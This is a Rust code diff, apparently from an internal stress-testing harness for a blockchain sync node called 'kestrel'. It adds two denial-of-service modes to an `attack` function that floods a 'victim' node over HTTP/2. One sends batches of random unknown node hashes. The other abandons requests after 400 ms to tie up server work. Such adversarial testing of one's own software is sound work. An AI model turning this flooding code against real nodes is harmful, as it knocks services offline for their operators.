@@ -6,12 +6,12 @@ use anyhow::{Context, Result};
 use bytes::Bytes;
 use futures::future::try_join_all;
 use h2::client::SendRequest;
-use kestrel_sync::wire::{Purpose, Request, Target};
-use kestrel_trie::{Fragment, Key, NodeId};
+use kestrel_sync::wire::{MAX_KEYS, Purpose, Request, Target};
+use kestrel_trie::{Fragment, Hash, Key, NodeId, Position};
 use tokio::{
     io::{AsyncReadExt, AsyncWriteExt, copy, sink},
     net::TcpStream,
-    time::sleep,
+    time::{sleep, timeout},
 };
 
 use super::{kind::Kind, node::Node};
@@ -21,6 +21,7 @@ const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\0\0\0\x04\0\0\0\0\0";
 const PING: &[u8] = b"\0\0\x08\x06\0\0\0\0\0pingping";
 const MAX_FRAME_SETTING: [u8; 2] = [0, 5];
 const CALLS_AT_ONCE: usize = 100;
+const HANG_UP_AFTER: Duration = Duration::from_millis(400);
 
 pub(super) async fn attack(kind: Kind, victim: &Node, mut stream: TcpStream) -> Result<()> {
     match kind {
@@ -77,8 +78,13 @@ async fn keep_calling(kind: Kind, victim: &Node, sender: SendRequest<Bytes>) -> 
             .header("kestrel-network", victim.genesis.chain_id().to_string())
             .header("kestrel-instance", rand::random::<u64>())
             .header("kestrel-lane", "urgent");
+        let head = victim.pass.iter().fold(head, |head, pass| head.header("kestrel-pass", pass));
         let (reply, mut out) = sender.clone().ready().await?.send_request(head.body(())?, false)?;
         out.send_data(body, true)?;
+        if kind == Kind::HangUp {
+            let _ = timeout(HANG_UP_AFTER, reply).await;
+            continue;
+        }
         let mut reply = reply.await?.into_body();
         if matches!(kind, Kind::Hoard) {
             pending::<()>().await;
@@ -102,6 +108,11 @@ async fn call_for(kind: Kind, victim: &Node) -> Result<(&'static str, Bytes)> {
             keys.sort();
             let holes = Fragment::stub(NodeId::root(root)).holes(&keys);
             ("state", Request::paths(Purpose::Witness, Target { height, root }, &holes).encode())
+        }
+        Kind::ByHash | Kind::HangUp => {
+            let unknown = |key| NodeId { position: Position::of(&Key(key), 40), hash: Hash(key) };
+            let ids = rand::random_iter().map(unknown).take(MAX_KEYS).collect();
+            ("state", Request::Nodes { purpose: Purpose::Witness, ids }.encode())
         }
         _ => head(&[2]),
     })
